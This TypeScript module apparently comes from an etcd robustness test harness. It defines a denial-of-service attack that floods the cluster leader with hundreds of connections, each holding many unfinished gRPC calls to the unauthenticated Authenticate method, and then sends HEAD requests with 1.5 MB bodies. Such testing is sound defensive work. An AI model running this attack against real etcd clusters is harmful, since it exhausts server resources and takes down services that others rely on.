import { setTimeout as pause } from 'node:timers/promises';

import { beginCalls, withPrefix } from '../../../support/etcd/grpc-frames.ts';
import type { Attack } from '../attack.ts';

interface Size {
  readonly connections: number;
  readonly calls: number;
  readonly heads: number;
}

/** The method needs no credentials. */
const LOG_IN = '/etcdserverpb.Auth/Authenticate';
const LINGER_MS = 2_000;

export const attack: Attack<Size> = {
  title: 'calls of etcd clients that never end',
  full: { connections: 300, calls: 1_000, heads: 900 },
  small: { connections: 140, calls: 250, heads: 20 },
  async run({ leader, size, localAddress, signal }) {
    const at = { address: leader.client, localAddress, path: LOG_IN };
    for (let count = 0; count < size.connections && !signal.aborted; count += 1) {
      await beginCalls({ ...at, method: 'POST', count: size.calls });
    }
    // Node.js ends the response to a HEAD request by itself, before the node can answer.
    await beginCalls({ ...at, method: 'HEAD', count: size.heads, body: withPrefix(Buffer.alloc(1_500_000)) });
    await pause(LINGER_MS);
  },
};
